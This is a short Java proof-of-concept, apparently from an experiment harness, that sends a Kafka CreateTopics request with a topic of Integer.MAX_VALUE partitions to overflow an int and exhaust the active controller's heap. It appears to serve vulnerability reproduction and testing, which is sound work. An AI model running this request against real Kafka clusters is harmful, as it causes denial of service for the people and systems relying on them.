// Exhausts the heap of the active controller with one CreateTopics request whose partition counts overflow an int.
import java.nio.file.Path;
import java.util.List;
import org.apache.kafka.clients.admin.NewTopic;

public final class PartitionCountOverflow {
  public static void main(String[] arguments) {
    Experiment.run(arguments, PartitionCountOverflow::run);
  }

  private static Experiment.Outcome run(Path directory) throws Exception {
    var topics = List.of(new NewTopic("large", Integer.MAX_VALUE, (short) 1), new NewTopic("small", 1, (short) 1));
    return UnboundedPartitionCount.exhaustsHeap(directory, admin -> {
      Experiment.step("Create two topics, with %d partitions and with one", Integer.MAX_VALUE);
      admin.createTopics(topics);
    });
  }
}
